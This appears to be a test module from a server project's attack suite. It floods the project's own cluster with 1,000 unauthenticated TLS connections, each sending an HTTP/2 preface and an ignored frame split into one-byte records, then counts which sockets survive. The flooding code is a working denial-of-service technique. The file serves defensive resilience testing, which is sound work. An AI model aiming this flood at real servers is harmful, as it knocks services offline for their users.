import { setTimeout as sleep } from 'node:timers/promises'
import type { Attack } from '../attack.js'
import { frame, initialWindow, PREFACE } from '../raw-http2.js'
import { type ForgedRecords, tinyRecords } from '../raw-tls.js'

const CONNECTIONS = 1_000
const AT_ONCE = 25
/** Of a frame that HTTP/2 ignores. */
const UNKNOWN_KIND = 0xee
const DATA = Buffer.concat([PREFACE, initialWindow(0), frame(UNKNOWN_KIND, 0, 0, Buffer.alloc(500))])

export const attack: Attack = {
  summary: `${CONNECTIONS} clients without a credential each send ${DATA.length} TLS records of one byte at once`,
  isSecure: true,
  run: async (cluster) => {
    const address = cluster.clientAddress((await cluster.leader()).id)
    const clients: ForgedRecords[] = []
    while (clients.length < CONNECTIONS)
      clients.push(...(await Promise.all(Array.from({ length: AT_ONCE }, () => tinyRecords(address, DATA)))))
    for (const { socket, records } of clients) socket.write(records)
    await sleep(4_000)
    const open = clients.filter(({ socket }) => !socket.destroyed).length
    for (const { socket } of clients) socket.destroy()
    return { open }
  },
}
